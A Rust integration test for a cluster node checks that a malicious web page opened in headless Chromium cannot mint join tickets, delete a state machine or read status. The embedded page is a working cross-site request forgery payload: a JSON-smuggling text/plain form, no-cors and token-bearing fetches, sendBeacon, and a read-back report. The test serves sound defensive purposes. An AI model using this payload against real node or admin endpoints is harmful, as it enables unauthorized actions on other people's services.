//! Tests a malicious page in a real browser, on a machine where an admin runs a node.

use std::io::{Read as _, Write as _};
use std::net::{TcpListener, TcpStream};
use std::process::{Command, Stdio};
use std::sync::mpsc;
use std::time::Duration;

use coracle_it::{Cluster, TOKEN};

/// The timeout for a browser to start and run a page.
const PATIENCE: Duration = Duration::from_secs(90);

/// A page that tries to obtain a join ticket or remove an fsm with plain requests, forms, and requests with a token. It
/// reports what it could read to its own origin.
const PAGE: &str = r#"<!doctype html><title>cats</title>
<iframe name="hidden"></iframe>
<form id="form" method="post" enctype="text/plain" target="hidden" action="NODE/v1/tokens">
<input name='{"role":"voter","ttl_seconds":3600,"uses":1,"x":"' value='"}'></form>
<script>
const ticket = '{"role":"voter","ttl_seconds":3600,"uses":1}';
const token = {authorization: 'Bearer TOKEN'};
const tries = [
  ['/v1/status', {}],
  ['/v1/status', {headers: token}],
  ['/v1/tokens', {method: 'POST', mode: 'no-cors', body: ticket}],
  ['/v1/tokens', {method: 'POST', mode: 'no-cors', credentials: 'include', body: new Blob([ticket])}],
  ['/v1/tokens', {method: 'POST', headers: {...token, 'content-type': 'application/json'}, body: ticket}],
  ['/v1/fsms/kv', {method: 'DELETE', headers: token}],
  ['/v1/fsms/kv/apply', {method: 'POST', headers: token, body: 'put a 1'}],
];
(async () => {
  document.getElementById('form').submit();
  const read = [];
  for (const [path, how] of tries) {
    try {
      const answer = await fetch('NODE' + path, how);
      const text = await answer.text();
      if (text) read.push(path + ': ' + text);
    } catch (error) {}
  }
  navigator.sendBeacon('NODE/v1/tokens', ticket);
  await fetch('/read', {method: 'POST', body: 'read: ' + read.join('; ') + '.'});
})();
</script>"#;

fn browser() -> Option<&'static str> {
    let there = |name: &&str| Command::new(name).arg("--version").output().is_ok();
    ["chromium", "chromium-browser", "google-chrome"]
        .into_iter()
        .find(there)
}

/// Serves the page and forwards its reports.
fn site(listener: TcpListener, page: &str) -> mpsc::Receiver<String> {
    let (tell, told) = mpsc::channel();
    let page = page.to_owned();
    std::thread::spawn(move || {
        for stream in listener.incoming().flatten() {
            // The browser opens spare connections, and may send its report on any of them much later.
            let (page, tell) = (page.clone(), tell.clone());
            std::thread::spawn(move || {
                let request = answer(stream, &page).unwrap_or_default();
                if let Some((_, read)) = request.split_once("read: ") {
                    let _test_has_ended = tell.send(read.to_owned());
                }
            });
        }
    });
    told
}

fn answer(mut stream: TcpStream, page: &str) -> std::io::Result<String> {
    stream.set_read_timeout(Some(PATIENCE))?;
    let (mut request, mut piece) = (Vec::new(), [0; 4096]);
    while let Ok(count @ 1..) = stream.read(&mut piece) {
        request.extend_from_slice(&piece[..count]);
        if request.starts_with(b"GET") || request.ends_with(b".") {
            break;
        }
    }
    let head = "HTTP/1.1 200 OK\r\nContent-Type: text/html\r\nConnection: close\r\n";
    write!(stream, "{head}Content-Length: {}\r\n\r\n{page}", page.len())?;
    Ok(String::from_utf8_lossy(&request).into_owned())
}

#[test]
fn a_page_that_an_operator_looks_at_commands_no_node_and_reads_nothing() {
    let Some(browser) = browser() else {
        coracle_it::skip("there is no chromium here");
        return;
    };
    let cluster = Cluster::start(1);
    cluster.create_fsm("kv", "kv", &[]);
    let listener = TcpListener::bind("127.0.0.1:0").unwrap();
    let url = format!(
        "http://localhost:{}/",
        listener.local_addr().unwrap().port()
    );
    let page = PAGE
        .replace("NODE", cluster.http(1))
        .replace("TOKEN", TOKEN);
    let told = site(listener, &page);
    let profile = cluster.folder().join("browser");
    let mut command = Command::new(browser);
    command.args([
        "--headless",
        "--disable-gpu",
        "--disable-quic",
        "--no-first-run",
    ]);
    command.args([
        "--disable-background-networking",
        "--disable-component-update",
        "--disable-sync",
    ]);
    command.arg(format!("--user-data-dir={}", profile.display()));
    // As root, the browser starts only with this option.
    if std::fs::metadata("/proc/self")
        .is_ok_and(|own| std::os::unix::fs::MetadataExt::uid(&own) == 0)
    {
        command.arg("--no-sandbox");
    }
    let command = command.args(["--remote-debugging-port=0", &url]);
    let mut browser = command
        .stdout(Stdio::null())
        .stderr(Stdio::null())
        .spawn()
        .unwrap();
    let read = told.recv_timeout(PATIENCE);
    browser.kill().unwrap();
    browser.wait().unwrap();

    assert_eq!(
        read.as_deref().map(str::trim),
        Ok("."),
        "the page has read something"
    );
    let tokens = cluster.run(cluster.client().tickets()).unwrap().tickets;
    assert!(tokens.is_empty(), "{tokens:?}");
    assert!(cluster.coracle(&["query", "kv", "get", "a"]).status.code() != Some(0));
    let metrics = cluster.run(cluster.client_of(&[1]).metrics()).unwrap();
    let refused = metrics
        .lines()
        .filter(|line| line.contains("403") && !line.ends_with(" 0"));
    assert!(
        refused.count() > 0,
        "the page has reached the node: {metrics}"
    );
}
